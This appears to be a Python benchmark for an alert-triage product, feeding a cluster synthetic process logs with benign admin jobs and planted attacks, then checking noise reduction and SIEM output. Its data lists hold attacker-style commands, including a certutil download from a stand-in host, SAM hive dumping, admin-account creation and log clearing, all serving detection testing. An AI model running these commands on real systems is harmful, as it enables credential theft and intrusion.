"""A month of recurring benign alerts with planted attacks. An analyst labels the first two weeks.

WATCHFIRE_SEED selects the month. The result is printed for docs/reference/benchmarks.md.
"""

import calendar
import json
import os
import random
import time

import jsonschema
import ocsf_json_schema
from harness import Cluster, Service, until
from records import guesses, process, send, sweep

DAY, HOUR = 86400, 3600

# Each job runs on some hosts, on most days. `{}` is a name that differs between its runs.
JOBS = [
    ("agent", "ccmexec.exe", "powershell.exe -NoProfile -EncodedCommand SQBuAHYAZQBuAHQAbwByAHkAIABzAGMAYQBuAA=="),
    ("deploy", "msiexec.exe", "schtasks.exe /create /tn Update{} /tr C:\\ProgramData\\vendor\\update.bat /sc daily"),
    ("deploy", "cmd.exe", "certutil.exe -urlcache -f http://packages.corp.example/tools.zip"),
    ("helpdesk", "cmd.exe", "net.exe localgroup administrators support /add"),
    ("audit", "cmd.exe", "nltest.exe /domain_trusts"),
    ("imaging", "cmd.exe", "wevtutil.exe cl Application"),
]

# Unusual but harmless commands, which no label can predict.
ONE_OFFS = [
    "netsh.exe advfirewall set allprofiles state off",
    "bitsadmin.exe /transfer job http://vendor{}.example.com/setup.exe C:\\Temp\\setup.exe",
    "net.exe user guest{} Welcome1 /add",
]

# The first five use the same programs as the jobs. In every other week, the first three also use their accounts.
ATTACKS = [
    "powershell.exe -NoProfile -EncodedCommand SQBFAFgAIAAoAE4AZQB3AC0ATwBiAGoAZQBjAHQAKQA=",
    "certutil.exe -urlcache -f http://cdn{}.example.net/a.exe",
    "schtasks.exe /create /tn Sync /tr C:\\ProgramData\\s{}.bat /sc daily",
    "nltest.exe /domain_trusts",
    "net.exe localgroup administrators svc{} /add",
    "reg.exe save HKLM\\SAM C:\\Temp\\sam.hiv",
]


def generate(rng, start):
    """Returns the records of each day, and the (entity, hour) of each attack."""
    hosts = [f"ws{n:03}" for n in range(100)]
    fleets = [rng.sample(hosts, rng.randint(3, 12)) for _ in JOBS]
    days, attacks = [], set()
    for day in range(28):
        def at(first, last, day=day):
            return start + day * DAY + rng.randint(first, last) * HOUR + rng.randrange(3000)

        def run(time, host, user, command, parent="cmd.exe"):
            return time, [process(time, host, user, command.format(rng.randrange(1000)), parent)]

        bursts = []
        for (user, parent, command), fleet in zip(JOBS, fleets):
            if rng.random() < 0.1:
                fleet.append(rng.choice(hosts))
            bursts += [run(at(0, 19), host, user, command, parent) for host in fleet if rng.random() < 0.7]
        for host in rng.sample(hosts, rng.randint(0, 2)):
            bursts.append(run(at(8, 17), host, f"user{host[2:]}", rng.choice(ONE_OFFS)))
        for when in [at(0, 19) for _ in range(rng.randint(2, 6))]:
            bursts.append((when, guesses(when, "gate1", "root", f"198.51.{rng.randrange(250)}.{rng.randrange(1, 250)}")))
        when = at(1, 3)
        bursts.append((when, sweep(when, "10.20.0.9", f"10.20.{rng.randint(1, 3)}")))
        when, host = at(21, 23), rng.choice(rng.choice(fleets))
        if day % 7 == 6:
            host = f"10.20.1.{rng.randint(20, 99)}"
            bursts.append((when, sweep(when, host, "10.20.2")))
        else:
            stolen = ["agent", "deploy", "deploy"][day % 14:day % 14 + 1]
            bursts.append(run(when, host, stolen[0] if stolen else f"user{host[2:]}", ATTACKS[day % 7]))
        attacks.add((host, when // HOUR))
        days.append([line for _, lines in sorted(bursts) for line in lines])
    return days, attacks


def findings(cluster, node=0):
    """Returns the (entity, hour) of each finding by its ID."""
    page, found = {"next_cursor": ""}, {}
    while (cursor := page.get("next_cursor")) is not None:
        page = cluster.call("GET", "/api/v1/findings?limit=1000" + (cursor and f"&cursor={cursor}"), node=node)
        for it in page["threats"]:
            hour = calendar.timegm(time.strptime(it["first_seen"][:13], "%Y-%m-%dT%H")) // HOUR
            found[it["id"]] = it["entity"]["name"], hour
    return found


def subscribe(cluster: Cluster, siem: Service) -> None:
    """Subscribes a SIEM, a named consumer and a WebSocket to the incidents that are not noise."""
    selection = ["--incidents", "--query", "noise:false"]
    cluster.run("notify", "add", "siem", "splunk", siem.url, "--token", "t0ken", "--internal", *selection)
    cluster.run("notify", "add", "cases", "consumer", "--reader", "admin", *selection)

    env = cluster.env | {"WATCHFIRE_API_KEY": cluster.key}
    for name, options in (("stream", selection), ("consumer", ["--consumer", "cases"])):
        with open(cluster.dir / name, "w") as output:
            cluster.spawn(os.environ["WATCHFIRE"], "tail", "--url", cluster.url(), "--output=ndjson", *options,
                          stdout=output, env=env)
    until("both are connected", lambda: b"watchfire_api_streams 2" in cluster.call("GET", "/metrics"))


def check_subscribers(cluster: Cluster, siem: Service) -> None:
    """Checks that each subscriber can rebuild the queue from its messages."""
    def rebuild(messages: list[dict]) -> dict[str, str]:
        latest = {message["id"]: message for message in messages}
        return {id: incident["severity"] for id, incident in latest.items()
                if incident["status"] != "closed" and not incident["folded"]}

    def printed(name: str) -> list[dict]:
        return [json.loads(line) for line in (cluster.dir / name).read_text().split("\n")[:-1]]

    incidents = cluster.call("GET", "/api/v1/incidents")
    queue = rebuild(incidents)
    events = [json.loads(line)["event"] for body in siem.bodies("") for line in body.splitlines()]
    assert rebuild([event["unmapped"]["watchfire"] for event in events]) == queue
    for name in ("stream", "consumer"):
        until(f"the {name} has the queue", lambda name=name: rebuild(printed(name)) == queue)

    noise = {incident["id"] for incident in incidents if incident["folded"]}
    leaked = noise & {event["metadata"]["correlation_uid"] for event in events}
    print(f"{len(events)} messages for {len(queue)} queued incidents; {len(leaked)} of {len(noise)} folded ones sent")
    assert len(leaked) < len(noise) / 4

    schemas = ocsf_json_schema.OcsfJsonSchemaEmbedded(
        ocsf_json_schema.get_ocsf_schema(version=events[0]["metadata"]["version"]))
    validator = jsonschema.Draft202012Validator(schemas.get_class_schema("incident_finding", []))
    for event in events:
        validator.validate(event)


def run(cluster):
    seed = int(os.environ.get("WATCHFIRE_SEED", "1"))
    days, attacks = generate(random.Random(seed), (int(time.time()) // DAY - 28) * DAY)
    cluster.start()

    def send_days(part):
        for lines in part:
            for is_json in (True, False):
                send(cluster, [line for line in lines if line.startswith("{") == is_json])

    send_days(days[:14])
    labelled = findings(cluster)
    for label, is_attack in (("true_positive", True), ("false_positive", False)):
        ids = [id for id, key in labelled.items() if (key in attacks) == is_attack]
        change = {"status": "closed", "classification": label}
        assert not cluster.call("POST", "/api/v1/findings/changes", {"ids": ids, "change": change})["failed"]
    for node in range(3):
        until("the labels replicate", lambda node=node: not cluster.call("GET", "/api/v1/incidents", node=node))
    siem = Service()
    subscribe(cluster, siem)
    send_days(days[14:])
    later = {id: key for id, key in findings(cluster).items() if id not in labelled}

    def listed(node, query=""):
        return {id for it in cluster.call("GET", "/api/v1/incidents" + query, node=node) for id in it["findings"]}

    cluster.settle()
    queue = listed(0, "?folded=false")
    for node in range(3):
        assert listed(node) == later.keys()
        assert listed(node, "?folded=false") == queue

    false = {id for id, key in later.items() if key not in attacks}
    planted = sorted(attacks, key=lambda it: it[1])[14:]
    missing = [it for it in planted if it not in {later[id] for id in queue}]
    reduction = 1 - len(false & queue) / len(false)
    print(f"seed {seed}: {len(false & queue)} of {len(false)} false findings queued ({reduction:.1%} fewer); "
          f"{len(planted) - len(missing)} of {len(planted)} attacks queued")
    assert not missing and reduction >= 0.9, missing
    assert "folded as noise" in cluster.try_run("incidents", "list").stderr
    assert b"folded as noise" in cluster.call("GET", "/")
    assert cluster.call("GET", "/api/v1/report?days=30")["noisy_rules"][0]["noise"] > 0
    check_subscribers(cluster, siem)
